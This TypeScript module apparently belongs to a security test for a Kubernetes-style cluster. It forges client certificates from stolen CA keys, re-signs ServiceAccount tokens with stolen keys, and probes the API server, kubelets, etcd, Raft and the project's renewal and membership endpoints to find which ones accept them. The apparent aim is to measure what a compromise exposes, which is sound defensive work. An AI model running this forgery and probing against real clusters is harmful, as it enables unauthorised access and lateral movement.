/** Turns stolen keys into credentials, and tries them on a node's ports. */
import { sign, X509Certificate } from "node:crypto";
import { once } from "node:events";
import { connect as connectHttp2 } from "node:http2";
import { connect } from "node:tls";
import {
  type CertificateRequest,
  fingerprintOf,
  issueCertificate,
  proofOfPossession,
  extractPublicKey,
  publicKeyOf,
} from "#lib/pki/index.ts";
import { membershipProofPayload, renewalProofPayload } from "#store/cluster/index.ts";
import type { FoundSecret } from "./secret-scan.ts";

export interface Credential {
  /** Where its key was found. */
  readonly source: string;
  readonly tls?: { readonly cert: string; readonly key: string };
  readonly token?: string;
}

const distinct = (loot: readonly FoundSecret[], type: FoundSecret["type"]): readonly FoundSecret[] => [
  ...new Map(loot.filter((each) => each.type === type).map((each) => [each.value, each])).values(),
];

/** Returns the stolen tokens and key pairs, a certificate for each subject from each CA, and a token from each other key. */
export async function forgeCredentials(
  loot: readonly FoundSecret[],
  subjects: readonly Pick<CertificateRequest, "commonName" | "organizations">[],
): Promise<readonly Credential[]> {
  const certificates = new Map(distinct(loot, "certificate").map(({ value }) => [extractPublicKey(value), value]));
  const tokens = distinct(loot, "jwt");
  const credentials: Credential[] = tokens.map(({ location, value }) => ({ source: location, token: value }));
  for (const { location: source, value: key } of distinct(loot, "privateKey")) {
    const certificate = certificates.get(publicKeyOf(key));
    if (certificate === undefined) credentials.push({ source, token: resign(tokens[0]!.value, key) });
    else if (!new X509Certificate(certificate).ca) credentials.push({ source, tls: { cert: certificate, key } });
    else {
      for (const subject of subjects) {
        const request = { ...subject, usages: ["client"], nowMs: Date.now(), validDays: 1 } as const;
        const forged = await issueCertificate({ certificate, key }, request);
        credentials.push({ source, tls: { cert: forged.certificate, key: forged.key } });
      }
    }
  }
  return credentials;
}

/** Returns a token for the same ServiceAccount that is bound to no other object. */
function resign(token: string, key: string): string {
  const claims = JSON.parse(Buffer.from(token.split(".")[1]!, "base64url").toString());
  const { namespace, serviceaccount } = claims["kubernetes.io"];
  const parts = [
    { alg: "ES256", kid: fingerprintOf(key) },
    { ...claims, "kubernetes.io": { namespace, serviceaccount } },
  ];
  const signed = parts.map((part) => Buffer.from(JSON.stringify(part)).toString("base64url")).join(".");
  return `${signed}.${sign("sha256", Buffer.from(signed), { key, dsaEncoding: "ieee-p1363" }).toString("base64url")}`;
}

export function send(url: string, { tls, token }: Partial<Credential>, body?: object): Promise<Response> {
  return fetch(url, {
    ...(body && { method: "POST", body: JSON.stringify(body) }),
    headers: { "content-type": "application/json", ...(token && { authorization: `Bearer ${token}` }) },
    tls: { ...tls, rejectUnauthorized: false },
    keepalive: false,
    proxy: false,
    timeout: false,
  } as BunFetchRequestInit);
}

async function isAuthenticated(url: string, credential: Credential): Promise<boolean> {
  const response = await send(url, credential).catch(() => undefined);
  return response !== undefined && response.status !== 401 && !(await response.text()).includes("system:anonymous");
}

/** Opens a gRPC call on the etcd API. The message is a request with the key `k`. */
export function callEtcd(host: string, { tls }: Credential, method: "KV/Range" | "Watch/Watch") {
  const session = connectHttp2(`https://${host}:2379`, { ...tls, rejectUnauthorized: false }).on("error", () => {});
  const headers = { ":method": "POST", ":path": `/etcdserverpb.${method}`, "content-type": "application/grpc" };
  const stream = session.request(headers).on("error", () => {});
  const key = [0x0a, 1, 0x6b];
  if (method === "KV/Range") stream.end(Uint8Array.of(0, 0, 0, 0, 3, ...key));
  else stream.write(Uint8Array.of(0, 0, 0, 0, 5, 0x0a, 3, ...key));
  const closed = new Promise<false>((resolve) => stream.on("close", () => resolve(false))).finally(() =>
    session.destroy(),
  );
  return {
    closed,
    isAnswered: Promise.race([closed, new Promise<true>((resolve) => stream.on("data", () => resolve(true)))]),
  };
}

/** A Raft peer does not respond. It only closes a connection that it rejects. */
async function isRaftPeer(host: string, { tls }: Credential): Promise<boolean> {
  const socket = connect({ host, port: 2380, ...tls, rejectUnauthorized: false }).resume();
  const signal = AbortSignal.timeout(3_000);
  await once(socket, "close", { signal }).catch(() => undefined);
  socket.destroy();
  return signal.aborted;
}

/** Returns `PORT: SOURCE` for each port that accepts a credential, sorted. */
export async function portsAcceptingCredentials(
  credentials: readonly Credential[],
  { server, worker }: { readonly server: string; readonly worker: string },
): Promise<readonly string[]> {
  const opened = new Set<string>();
  for (const credential of credentials) {
    const attempts = {
      API: isAuthenticated(`https://${server}:6443/api`, credential),
      "server's kubelet": isAuthenticated(`https://${server}:10250/pods`, credential),
      "worker's kubelet": isAuthenticated(`https://${worker}:10250/pods`, credential),
      etcd: credential.tls && callEtcd(server, credential, "KV/Range").isAnswered,
      Raft: credential.tls && isRaftPeer(server, credential),
    };
    for (const [port, attempt] of Object.entries(attempts))
      if (await attempt) opened.add(`${port}: ${credential.source}`);
  }
  return [...opened].sort();
}

/** Returns `PATH of NODE` for each open path that accepts a stolen key's signature for one of the nodes. */
export async function pathsAcceptingStolenKeys(
  loot: readonly FoundSecret[],
  server: string,
  nodes: readonly string[],
): Promise<readonly string[]> {
  const opened = new Set<string>();
  const post = (path: string, body: object) => send(`https://${server}:6443/kubun/v1/${path}`, {}, body);
  for (const { value: key } of distinct(loot, "privateKey")) {
    for (const name of nodes) {
      const renewal = await post("certificates", {
        name,
        proof: proofOfPossession.create(key, renewalProofPayload(name)),
      });
      if (renewal.status !== 401) opened.add(`certificates of ${name}`);
      const proofs = [proofOfPossession.create(key, membershipProofPayload(name))];
      const membership = await post("membership", { name, role: "worker", memberId: 0, proofs });
      if (!(await membership.text()).includes('"unknown"')) opened.add(`membership of ${name}`);
    }
  }
  return [...opened].sort();
}
